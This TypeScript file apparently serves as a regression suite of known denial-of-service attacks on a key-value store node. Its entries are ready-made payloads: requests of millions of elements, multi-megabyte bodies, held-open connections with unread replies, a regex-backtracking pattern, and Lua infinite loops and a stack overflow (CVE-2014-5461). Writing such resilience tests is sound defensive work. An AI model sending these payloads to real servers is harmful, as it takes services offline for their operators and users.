/** Attacks that once crashed or stalled a node, and their close relatives. */
import { type Attack, command, type GrpcAttack, type Payload, repeat } from './attack.js';

const MB = 1_000_000;
const ONCE = { connections: 1, reads: true };

const redis = (bytes: Payload, connections = 1, reads = true): Attack => ({
  api: 'redis',
  bytes,
  connections,
  reads,
});
const post = (path: string, body: Payload, connections = 1): Attack => ({
  ...ONCE,
  api: 'http',
  method: 'POST',
  path,
  headers: '',
  body,
  connections,
});
const grpc = (path: string, message: Payload, connections = 1, streams = 1): GrpcAttack => ({
  ...ONCE,
  api: 'grpc',
  path,
  message,
  connections,
  streams,
  gzip: true,
});
const lua = (source: Payload): Attack => redis(command(['EVAL', source, '0']));
const sessionRequest = (name: string, args: Payload): Payload => ({
  field: 2,
  of: [{ field: 2, of: name }, args],
});

const LOOP = 'while true do end';
const FILL_SET = `if redis.call('exists', KEYS[1]) == 1 then return end
  for i = 0, 39 do
    local members = {}
    for j = 1, 1000 do members[j] = 1000 * i + j end
    redis.call('sadd', KEYS[1], unpack(members))
  end`;

export const KNOWN_ATTACKS: Readonly<Record<string, Attack>> = {
  'health watches with 16 MB names': {
    ...grpc('/grpc.health.v1.Health/Watch', { field: 1, of: repeat('s', 16 * MB) }, 2, 100),
    numbered: true,
  },
  'compressed 16 MB puts': grpc('/rkv.v1.Kv/Put', { field: 2, of: repeat('v', 16 * MB) }, 2, 100),
  'BatchGet of 5 million keys': grpc('/rkv.v1.Kv/BatchGet', repeat({ field: 1, of: 'm' }, 5 * MB)),
  'Txn with 8 million comparisons': grpc('/rkv.v1.Kv/Txn', repeat({ field: 1, of: '' }, 8 * MB)),
  'session request with 8 million arguments': grpc(
    '/rkv.v1.Kv/Session',
    sessionRequest('del', repeat({ field: 4, of: '' }, 8 * MB)),
  ),
  'session request with 500,000 keys': {
    ...grpc('/rkv.v1.Kv/Session', sessionRequest('del', repeat({ field: 4, of: 'm:#' }, 500_000))),
    reads: false,
  },
  'JSON object with 1.5 million keys': post('/v1/txn', ['{', repeat('"#":0,', 1.4 * MB), '"":0}']),
  'JSON array of 5 million objects': post('/v1/batch/get', [
    '{"keys":[',
    repeat('{},', 5 * MB),
    '{}]}',
  ]),
  '100 JSON objects of 250 kB': post('/v1/txn', ['{', repeat('"#":0,', 25_000), '"":0}'], 100),
  '100 bodies of 15 MB': post('/v1/txn', repeat(' ', 15 * MB), 100),
  'DEL of 600,000 keys': redis(command(['DEL'], ['m:#'], 600_000)),
  'MGET of 200,000 keys': redis(command(['MGET'], ['m:#'], 200_000)),
  'EXISTS of 5,000 keys on 100 connections': redis(command(['EXISTS'], ['m:#'], 5000), 100),
  'EXISTS of 15,000 keys on 200 connections': redis(command(['EXISTS'], ['m:#'], 15_000), 200),
  'RKV.EXEC of 200,000 GETs': redis(command(['RKV.EXEC', '0'], ['0', 'GET', '1', 'm:#'], 200_000)),
  'MULTI of 200,000 GETs': redis([
    command(['MULTI']),
    repeat(command(['GET', 'm:#']), 200_000),
    command(['EXEC']),
  ]),
  'BLPOP of 500,000 keys': redis(command(['BLPOP'], ['m:#'], 500_000)),
  'SUBSCRIBE to 500,000 channels': redis(command(['SUBSCRIBE'], ['m:#'], 500_000)),
  'COMMAND DOCS of 500,000 names': redis(command(['COMMAND', 'DOCS'], ['set'], 500_000)),
  'pattern that backtracks': redis([
    command(['HSET', 'm:hash', repeat('a', 32_000), 'v']),
    command(['HSCAN', 'm:hash', '0', 'MATCH', ['*', repeat('[a]', 16_000), 'b']]),
  ]),
  '150 unfinished commands of 8 MB': redis(
    ['*3\r\n$3\r\nSET\r\n$3\r\nm:k\r\n$8000000\r\n', repeat('v', 7.9 * MB)],
    150,
  ),
  'unread replies of 8 MB on 100 connections': redis(
    [command(['SETRANGE', 'm:large', `${8 * MB}`, 'v']), repeat(command(['GET', 'm:large']), 20)],
    100,
    false,
  ),
  'unread HTTP replies of 8 MB on 100 connections': {
    ...post('/v1/batch/get', '{"keys":["m:large"]}', 100),
    reads: false,
  },
  'unread REST replies of 8 MB on 100 connections': {
    ...post('/upstash/pipeline', ['[', repeat('["GET","m:large"],', 20), '["PING"]]'], 100),
    reads: false,
  },
  'REST commands of 7 million arguments': post(
    '/upstash',
    ['["RPUSH","m:list"', repeat(',0', 7 * MB), ']'],
    5,
  ),
  'REST pipelines of 5 million empty commands': post(
    '/upstash/pipeline',
    ['[', repeat('[],', 5 * MB), '[]]'],
    10,
  ),
  'REST transactions of 90,000 commands': post(
    '/upstash/multi-exec',
    ['[', repeat('["EXISTS","m:a"],', 90_000), '["PING"]]'],
    5,
  ),
  'unread REST subscriptions to 1,000 channels': {
    ...post(
      `/upstash/subscribe${Array.from({ length: 1000 }, (_, i) => `/m:${i}`).join('')}`,
      '',
      100,
    ),
    reads: false,
  },
  'unread gRPC replies of 8 MB on 100 streams': {
    ...grpc('/rkv.v1.Kv/Get', { field: 1, of: 'm:large' }, 10, 10),
    reads: false,
  },
  'unread session replies of 8 MB on 100 streams': {
    ...grpc(
      '/rkv.v1.Kv/Session',
      repeat(sessionRequest('get', { field: 4, of: 'm:large' }), 20),
      10,
      10,
    ),
    reads: false,
  },
  'SMEMBERS of 40,000 members on 30 connections': redis(
    [command(['EVAL', FILL_SET, '1', 'm:set']), repeat(command(['SMEMBERS', 'm:set']), 3)],
    30,
  ),
  'Lua infinite loops on and across all shards': redis(
    [
      command(['EVAL_RO', LOOP, '8'], ['m:#'], 8),
      repeat([command(['EVAL_RO', LOOP, '1', 'm:#']), command(['EVAL', LOOP, '1', 'm:#'])], 4),
    ],
    4,
  ),
  'Lua stack overflow (CVE-2014-5461)': lua([
    'return coroutine.wrap(function() local function f(',
    repeat('p#,', 190),
    '...) return 1 end return f() + 1 end)()',
  ]),
  'Lua infinite loop': lua(LOOP),
  'Lua source of 8 MB': lua(repeat('do end ', 1.1 * MB)),
};

/** gRPC calls end when their answer is read. Several other attacks hold their connections forever. */
export const holdMsFor = ({ api, reads }: Attack): number =>
  api === 'grpc' && reads ? 30_000 : 4000;
